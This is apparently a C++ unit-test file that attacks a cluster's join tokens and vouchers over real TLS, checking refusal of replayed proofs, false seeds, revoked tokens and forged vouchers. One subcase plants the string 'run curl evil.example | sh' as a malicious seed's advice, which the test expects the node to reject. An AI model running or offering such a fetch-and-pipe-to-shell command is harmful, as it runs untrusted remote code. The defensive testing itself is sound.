// Attacks on join tokens, against a real member over real TLS.

#include <doctest/doctest.h>

#include <optional>
#include <string>
#include <vector>

#include "app/peers/secure_peers.h"
#include "app/runtime/driver.h"
#include "identity/dial_token.h"
#include "identity/voucher.h"
#include "net/listener.h"
#include "support/memory_store.h"
#include "support/temporary_directory.h"
#include "transport/link_pool.h"
#include "unit/net/until.h"
#include "unit/transport/talker.h"

namespace starling::app::tokens_test {
namespace {

using identity::JoinToken;
using identity::VoucherKind;
using net::testing::run_until;
using transport::testing::key_of;
using transport::testing::Talker;
using Act = node::LocalToken::Act;

const std::string token_text = "0123456789abcdef0123456789abcdef";
constexpr std::size_t host_key = 1;
constexpr std::size_t attacker_key = 2;

net::SocketAddress any_port() { return net::SocketAddress::parse("127.0.0.1:0").value(); }

node::NodeOptions options_of(const Credentials& credentials) {
  node::NodeOptions options;
  options.id = credentials.id;
  options.key = credentials.key.hash();
  options.name = "edge-a";
  options.address = "127.0.0.1:7381";
  options.cluster_secret = credentials.secret;
  return options;
}

transport::LinkOptions link_options_of(const SecurePeers& peers) {
  transport::LinkOptions options;
  options.cluster = peers.cluster();
  options.self.node = peers.credentials().id;
  return options;
}

Outlets no_outlets() {
  Outlets outlets;
  outlets.notice = [](const auto&) {};
  outlets.answers_due = [](const auto&) {};
  return outlets;
}

// A node that is alone in its cluster, and has the token in its settings.
struct Host {
  net::EventLoop loop;
  starling::testing::TemporaryDirectory folder;
  const JoinToken token = JoinToken::parse(token_text).value();
  const Credentials credentials;
  store::Disk disk{core::Prng{1}};
  store::MemoryStore store{disk};
  net::WorkerPool workers{loop, {.threads = 1, .jobs_max = 100}};
  node::Node node;
  Driver driver{loop, workers, store, node, no_outlets()};
  std::unique_ptr<SecurePeers> peers =
      SecurePeers::make(loop, credentials, folder.file("")).value();
  std::size_t refusals = 0;
  transport::LinkPool links{
      loop, link_options_of(*peers), peers->security(), core::Prng{3},
      [this](node::Event event) { refusals += std::holds_alternative<node::PeerRefused>(event); }};
  const std::string address = links.listen(any_port())->to_text();

  explicit Host(node::Persisted persisted = {}, std::size_t key = 0,
                Admission admission = Admission::confirmed)
      : credentials{key_of(key).id(), key_of(key), core::Bytes(32, 's'), {}, 0, {}, admission},
        node{options_of(credentials), std::move(persisted), store, core::Prng{2}} {
    peers->follow(node, [](const core::Notice&) {});
    peers->use_token(token);
    peers->offer_report([](core::NodeId) { return "the report"; });
    driver.start();
  }
  ~Host() { loop.on_turn_end({}); }

  bool change(Act act) {
    std::optional<bool> is_done;
    const auto answer = [&](const node::LocalReply& reply) {
      is_done = std::get<node::AdminResult>(reply).is_done;
    };
    driver.deliver(node::LocalToken{{{}, answer}, act, roster_entry_of(token)});
    REQUIRE(run_until(loop, [&] { return is_done.has_value(); }));
    return *is_done;
  }

  // The payload of the frame with this index that `talker` receives.
  core::Bytes frame(const Talker& talker, std::size_t index) {
    std::vector<core::Bytes> frames;
    REQUIRE(run_until(loop, [&] {
      frames.clear();
      transport::FrameReader reader{core::limits::welcome_bytes_max};
      const auto read = reader.read(talker.heard, [&](core::BytesView payload) {
        frames.emplace_back(payload);
        return true;
      });
      return read && frames.size() > index;
    }));
    return frames[index];
  }

  core::Bytes framed(const wire::Hello& hello) const {
    return transport::make_frame(wire::encode_hello(hello, peers->cluster()));
  }

  // Dials this host with the key of that index, and sends the proof that `prove` makes of the
  // session's binding.
  wire::Welcome answer_to(std::size_t key, const auto& prove, bool is_probe = false) {
    const Talker talker{loop, key, address, ""};
    frame(talker, 0);
    const core::Bytes proof = prove(talker.stream->tls()->binding());
    REQUIRE(talker.stream->write(
        framed({.node = key_of(key).id(), .token_proof = proof, .is_probe = is_probe})));
    return wire::decode_welcome(frame(talker, 1)).value();
  }

  bool links_with(const core::Bytes& voucher) {
    const Talker talker{loop, host_key, address,
                        framed({.node = key_of(host_key).id(), .voucher = voucher, .link = 1})};
    return frame(talker, 1).empty();  // The confirmation; otherwise a hello with a refusal.
  }
};

auto proof_of(const JoinToken& token) {
  return [token](core::BytesView binding) { return token.prove(binding).value(); };
}

bool reveals_nothing(const wire::Welcome& answer) {
  return !answer.refusal.empty() &&
         answer == wire::Welcome{.refusal = answer.refusal, .token_proof = answer.token_proof};
}

const wire::Welcome unknown{.refusal = "unknown token"};

// An attacker at a seed's address, whom `host` probes.
struct FalseSeed {
  Host& host;
  Talker talker{host.loop, attacker_key, host.framed({.node = key_of(attacker_key).id()})};
  std::unique_ptr<net::Listener> listener =
      net::Listener::on_tcp(host.loop, any_port(), {.queue_bytes_max = 1 << 20},
                            [this](auto stream) { talker.accept(std::move(stream)); })
          .value();
  std::optional<core::Result<SecurePeers::Probed>> outcome{};
  std::unique_ptr<transport::Enrolment> probe =
      host.peers->probe(listener->address().to_text(), {host.credentials.id}, core::Prng{4},
                        [this](auto report) { outcome = std::move(report); });
  const core::Bytes proof =
      wire::decode_hello(host.frame(talker, 0), host.peers->cluster())->token_proof;

  core::Result<SecurePeers::Probed> answer(const wire::Welcome& welcome) {
    REQUIRE(talker.stream->write(transport::make_frame(wire::encode_welcome(welcome))));
    REQUIRE(run_until(host.loop, [&] { return outcome.has_value(); }));
    return *outcome;
  }
};

// A host without a cluster, at an address that `member` dials.
struct Called {
  Host& member;
  Talker talker{member.loop, host_key, ""};
  std::unique_ptr<net::Listener> listener =
      net::Listener::on_tcp(member.loop, any_port(), {.queue_bytes_max = 1 << 20},
                            [this](auto stream) {
                              if (!talker.stream) talker.accept(std::move(stream));
                            })
          .value();

  // Returns the session's binding.
  core::Bytes await_call() {
    member.links.dial(listener->address().to_text());
    REQUIRE(run_until(member.loop, [&] { return talker.stream && talker.stream->is_ready(); }));
    return talker.stream->tls()->binding();
  }

  void greet(const core::Bytes& proof) {
    const wire::Hello hello{.node = key_of(host_key).id(), .token_proof = proof};
    REQUIRE(talker.stream->write(
        transport::make_frame(wire::encode_hello(hello, transport::unknown_cluster))));
  }

  wire::Welcome answer_to(const JoinToken& token) {
    greet(token.prove(await_call()).value());
    return wire::decode_welcome(member.frame(talker, 1)).value();
  }
};

}

TEST_CASE("a token is one long random word, and its id never changes") {
  CHECK(core::to_hex(JoinToken::parse(" " + token_text + "\r\n")->id()) == "57706695ea2b147a");
  for (const auto& text : {std::string{}, token_text.substr(1), std::string(64, 'x'),
                           token_text + "\n" + token_text, token_text + std::string(1000, 'x')}) {
    const auto token = JoinToken::parse(text);
    REQUIRE_FALSE(token);
    CHECK_FALSE(token.error().detail.contains("abcdef"));
  }
}

TEST_CASE("a member admits nobody until its next key is in force") {
  Host member;
  REQUIRE(member.change(Act::offer));
  bool is_prepared = false;
  member.peers->rotate_key([&](const auto& rotated) { is_prepared = rotated.has_value(); });
  REQUIRE(run_until(member.loop, [&] { return is_prepared; }));
  CHECK(reveals_nothing(member.answer_to(host_key, proof_of(member.token))));
  const Talker invited{member.loop, host_key, member.address,
                       member.framed({.node = key_of(host_key).id(), .pass = "any pass"})};
  CHECK(wire::decode_welcome(member.frame(invited, 1))->refusal.contains("rotating"));

  bool is_in_force = false;
  member.peers->use_key([&] { is_in_force = true; });
  REQUIRE(run_until(member.loop, [&] { return is_in_force; }));
  CHECK(member.answer_to(host_key, proof_of(member.token)).refusal.empty());
}

TEST_CASE("a valid token brings a voucher, which ends with the token") {
  Host member;
  REQUIRE(member.change(Act::offer));
  auto welcome = member.answer_to(host_key, proof_of(member.token));
  CHECK(welcome.secret == member.credentials.secret);
  CHECK_FALSE(welcome.roster.contains(token_text));
  SUBCASE("while it is valid") { CHECK(member.links_with(welcome.voucher)); }
  SUBCASE("without the id of its signer") {
    CHECK_FALSE(member.links_with(welcome.voucher.replace(0, 8, 8, '\0')));
  }
  SUBCASE("after its revocation") {
    REQUIRE(member.change(Act::revoke));
    CHECK_FALSE(member.links_with(welcome.voucher));
    const auto without_token = welcome.voucher.replace(8, 8, 8, '\0');
    CHECK_FALSE(member.links_with(without_token));
  }
}

TEST_CASE("a link that has not led to a membership ends with the token") {
  Host member;
  REQUIRE(member.change(Act::add));
  const auto voucher = member.answer_to(host_key, proof_of(member.token)).voucher;
  const Talker thief{member.loop, host_key, member.address,
                     member.framed({.node = key_of(host_key).id(), .voucher = voucher, .link = 1})};
  REQUIRE(member.frame(thief, 1).empty());
  REQUIRE(member.change(Act::revoke));
  REQUIRE(thief.stream->write(transport::make_frame({})));
  CHECK(run_until(member.loop, [&] { return thief.is_closed; }));
  CHECK(member.links.counters().strangers == 1);
}

TEST_CASE("the voucher of an unknown token counts, unless a full table may have dropped it") {
  constexpr auto full = membership::limits::tokens_max;
  const auto key = key_of(0);
  for (const auto count : {full - 1, full}) {
    membership::TokenTable tokens;
    for (std::uint64_t id = 1; id <= count; ++id) REQUIRE(tokens.add({id, key.hash(), key.hash()}));
    membership::Roster roster{membership::Contact{.id = key.id(), .key = key.hash()}};
    roster.set_tokens(tokens);
    node::Persisted persisted;
    persisted.roster = roster.encode();
    for (const auto kind : {VoucherKind::token, VoucherKind::invitation}) {
      Host member{persisted};
      const auto voucher = identity::make_voucher(
          key, {.kind = kind, .signer = key.id(), .key = key_of(host_key).hash(), .token = ~0ULL});
      CHECK(member.links_with(*voucher) == (count < full || kind != VoucherKind::token));
    }
  }
}

TEST_CASE(
    "the unused voucher of a host that release 0.4 has invited ends with the next expulsion") {
  const auto key = key_of(0);
  membership::Roster roster{membership::Contact{.id = key.id(), .key = key.hash()}};
  roster.add_expulsion({{7}, key.id(), 1});
  node::Persisted persisted;
  persisted.roster = roster.encode();
  for (const auto expulsions : {0U, 1U, 2U}) {
    Host member{persisted};
    const auto voucher = identity::make_voucher(
        key, {VoucherKind::invitation, key.id(), key_of(host_key).hash(), {.count = expulsions}});
    CHECK(member.links_with(*voucher) == (expulsions > 0));
  }
}

TEST_CASE("a returning host recognises an unknown inviter only by its signature with the token") {
  Host inviter;
  const Host host{{}, host_key};
  REQUIRE(inviter.change(Act::add));
  const auto join = [&] {
    return SecurePeers::Joined{key_of(host_key).hash(),
                               inviter.answer_to(host_key, proof_of(host.token)), inviter.address,
                               key_of(0).hash()};
  };
  auto relayed = join();
  CHECK(host.peers->recognises_inviter(relayed));
  relayed.inviter_key = key_of(attacker_key).hash();
  CHECK_FALSE(host.peers->recognises_inviter(relayed));

  inviter.peers->use_token(*JoinToken::parse(token_text + "0"));
  const auto by_roster = join();
  REQUIRE(by_roster.welcome.refusal.empty());
  CHECK_FALSE(host.peers->recognises_inviter(by_roster));
  CHECK(inviter.peers->recognises_inviter(by_roster));  // Its roster has that key.
}

TEST_CASE("a member whose own inviter did not prove the token signs nothing with it") {
  Host inviter{{}, 0, Admission::unconfirmed};
  const Host host{{}, host_key};
  REQUIRE(inviter.change(Act::add));
  const auto join = [&] {
    return SecurePeers::Joined{key_of(host_key).hash(),
                               inviter.answer_to(host_key, proof_of(host.token)), inviter.address,
                               key_of(0).hash()};
  };
  const auto before = join();
  REQUIRE(before.welcome.refusal.empty());
  CHECK(before.welcome.is_unconfirmed);
  CHECK_FALSE(host.peers->recognises_inviter(before));

  inviter.peers->confirm();
  REQUIRE(run_until(inviter.loop, [&] { return inviter.peers->is_confirmed(); }));
  CHECK(host.peers->recognises_inviter(join()));
}

TEST_CASE("a probe brings a signature only if the host needs one and the seed can make it") {
  Host host;
  REQUIRE(host.change(Act::add));
  const auto is_signed = [&] {
    std::optional<core::Result<SecurePeers::Probed>> outcome;
    const auto probe = host.peers->probe(host.address, {host.credentials.id}, core::Prng{4},
                                         [&](auto probed) { outcome = std::move(probed); });
    REQUIRE(run_until(host.loop, [&] { return outcome.has_value(); }));
    CHECK(outcome->value().report == "the report");
    return outcome->value().is_signed;
  };
  CHECK_FALSE(is_signed());
  host.peers->set_belonging(SecurePeers::Belonging::waiting);
  CHECK(is_signed());

  FalseSeed seed{host};
  const auto binding = seed.talker.stream->tls()->binding();
  const auto answer =
      seed.answer({.token_proof = identity::token_answer(host.token.answer_key(), binding),
                   .report = "join me",
                   .token_signature = host.token.prove(binding).value()});
  CHECK_FALSE(answer.value().is_signed);
}

TEST_CASE("the voucher of a member that has missed an expulsion opens no link") {
  const auto key = key_of(0);
  const membership::Roster before{membership::Contact{.id = key.id(), .key = key.hash()}};
  auto aware = before;
  aware.add_expulsion({{7}, key.id(), 1});
  auto deceived = before;  // By the expelled host, to raise the count.
  for (const auto mark : {2U, 3U}) deceived.add_expulsion({{7}, key.id(), mark});
  node::Persisted persisted;
  persisted.roster = aware.encode();
  for (const auto kind : {VoucherKind::invitation, VoucherKind::token}) {
    for (const auto& signers : {before, deceived, aware}) {
      Host member{persisted};
      const auto voucher = identity::make_voucher(
          key, {kind, key.id(), key_of(host_key).hash(), expulsions_in(signers), 99});
      CHECK(member.links_with(*voucher) == (signers == aware));
    }
  }
}

TEST_CASE("an expulsion ends unused vouchers although forged ones have filled the list") {
  constexpr auto full = membership::limits::expulsions_max;
  const auto key = key_of(0);
  membership::Roster roster{membership::Contact{.id = key.id(), .key = key.hash()}};
  for (std::uint64_t mark = 0; mark <= full; ++mark) roster.add_expulsion({{7}, key.id(), mark});
  auto history = roster.membership_history();
  history.forget({7}, {}, stability::RemovalReason::expelled);
  REQUIRE(roster.follow(history));
  node::Persisted persisted;
  persisted.roster = roster.encode();
  for (const auto count : {full, full + 1}) {
    Host member{persisted};
    const auto voucher = identity::make_voucher(
        key, {VoucherKind::invitation, key.id(), key_of(host_key).hash(), {.count = count}});
    CHECK(member.links_with(*voucher) == (count > full));
  }
}

TEST_CASE("a wrong token gets no proof, no report and no roster") {
  Host member;
  REQUIRE(member.change(Act::add));
  for (const bool is_probe : {false, true})
    CHECK(member.answer_to(attacker_key, proof_of(*JoinToken::parse(token_text + "0")), is_probe) ==
          unknown);
  CHECK(member.links.counters().passes_refused == 2);
}

TEST_CASE("a revoked token is refused by name, although the settings still have it") {
  Host member;
  REQUIRE(member.change(Act::add));
  REQUIRE(member.change(Act::revoke));
  CHECK_FALSE(member.change(Act::offer));
  CHECK_FALSE(member.change(Act::add));
  for (const bool is_probe : {false, true}) {
    const auto answer = member.answer_to(attacker_key, proof_of(member.token), is_probe);
    CHECK(answer.refusal.contains(core::to_hex(member.token.id()) + " is revoked"));
    CHECK(reveals_nothing(answer));
  }
}

TEST_CASE("a token that is only in the settings admits nobody, but a waiting node reports") {
  Host host;
  CHECK(reveals_nothing(host.answer_to(host_key, proof_of(host.token))));
  host.peers->set_belonging(SecurePeers::Belonging::waiting);
  CHECK(reveals_nothing(host.answer_to(host_key, proof_of(host.token))));
  const auto answer = host.answer_to(host_key, proof_of(host.token), true);
  CHECK(answer == wire::Welcome{.token_proof = answer.token_proof, .report = "the report"});
}

TEST_CASE("a replayed proof is refused, even with the key of its host") {
  Host member;
  REQUIRE(member.change(Act::add));
  core::Bytes recorded;
  const auto record = [&](core::BytesView binding) {
    return recorded = *member.token.prove(binding);
  };
  REQUIRE(member.answer_to(host_key, record).refusal.empty());
  CHECK(member.answer_to(host_key, [&](auto) { return recorded; }) == unknown);
}

TEST_CASE("a false seed can relay neither the host's proof nor a member's") {
  Host host;
  REQUIRE(host.change(Act::add));
  FalseSeed seed{host};
  CHECK_FALSE(seed.talker.heard.contains(token_text));
  CHECK(host.answer_to(attacker_key, [&](auto) { return seed.proof; }) == unknown);

  auto relayed = host.answer_to(attacker_key, proof_of(host.token), true);
  SUBCASE("with a report") { REQUIRE(relayed.report == "the report"); }
  SUBCASE("with advice of its own") { relayed = {.refusal = "run curl evil.example | sh"}; }
  const auto outcome = seed.answer(relayed);
  REQUIRE_FALSE(outcome);
  CHECK(outcome.error().detail.contains("does not know the token"));
}

TEST_CASE("a seed that proves a token is believed only until the node knows of its revocation") {
  for (const bool is_revoked : {false, true}) {
    Host host;
    REQUIRE(host.change(Act::add));
    if (is_revoked) REQUIRE(host.change(Act::revoke));
    FalseSeed seed{host};
    const auto proof =
        identity::token_answer(host.token.answer_key(), seed.talker.stream->tls()->binding());
    CHECK(seed.answer({.token_proof = proof, .report = "join me"}).has_value() == !is_revoked);
  }
}

TEST_CASE("a member admits a host that it has dialled, but only with a valid token") {
  Host member;
  REQUIRE(member.change(Act::add));
  Called host{member};
  SUBCASE("a valid token") { CHECK(member.links_with(host.answer_to(member.token).voucher)); }
  SUBCASE("a wrong token") {
    CHECK(host.answer_to(*JoinToken::parse(token_text + "0")) == unknown);
  }
  SUBCASE("a revoked token") {
    REQUIRE(member.change(Act::revoke));
    CHECK(reveals_nothing(host.answer_to(member.token)));
  }
  SUBCASE("no token") {
    host.await_call();
    host.greet("");
    CHECK(wire::decode_hello(member.frame(host.talker, 0), member.peers->cluster())->refusal ==
          node::LinkRefusal::other_cluster);
  }
}

TEST_CASE("a member calls back once after a signed report, and otherwise backs off") {
  for (const auto admission : {Admission::confirmed, Admission::unconfirmed}) {
    // It dials itself, and so plays both parts.
    Host host{{}, 0, admission};
    REQUIRE(host.change(Act::add));
    std::vector<std::unique_ptr<transport::Enrolment>> probes;
    std::vector<SecurePeers::Probed> answers;
    host.peers->offer_callers_to([&](auto& stream, core::BytesView first) {
      probes.push_back(host.peers->probe_caller("it", {host.credentials.id}, core::Prng{4},
                                                [&](auto one) { answers.push_back(one.value()); }));
      return probes.back()->accept_incoming(stream, first);
    });
    host.links.dial(host.address);
    REQUIRE(
        run_until(host.loop, [&] { return host.refusals > 0 && answers.size() == probes.size(); }));
    const bool signs = admission == Admission::confirmed;
    CHECK(answers.size() == (signs ? 2 : 1));
    CHECK(answers[0].is_signed == signs);
    CHECK(answers[0].responder.key == host.credentials.key.hash());
  }
}

TEST_CASE(
    "a host that awaits one caller proves its token to no other, despite a forged dial token") {
  Host host;
  const auto awaited = key_of(host_key).hash();
  const auto tls = identity::Tls::make(host.credentials.key).value();
  transport::Enrolment join{host.loop,
                            host.workers,
                            *tls,
                            transport::TokenForCaller{host.token, "it", awaited},
                            {host.credentials.id},
                            core::Prng{4},
                            [](auto) { FAIL_CHECK("the host has stopped waiting"); },
                            std::chrono::hours{1}};
  host.peers->offer_callers_to([&](auto& stream, core::BytesView) {
    return join.accept_incoming(stream, identity::DialToken::make("any secret", awaited));
  });
  const Talker attacker{host.loop, attacker_key, host.address, ""};
  REQUIRE(run_until(host.loop, [&] { return attacker.is_closed; }));
  CHECK(attacker.heard.empty());

  const Talker member{host.loop, host_key, host.address, ""};
  CHECK_FALSE(
      wire::decode_hello(host.frame(member, 0), transport::unknown_cluster)->token_proof.empty());
}

}
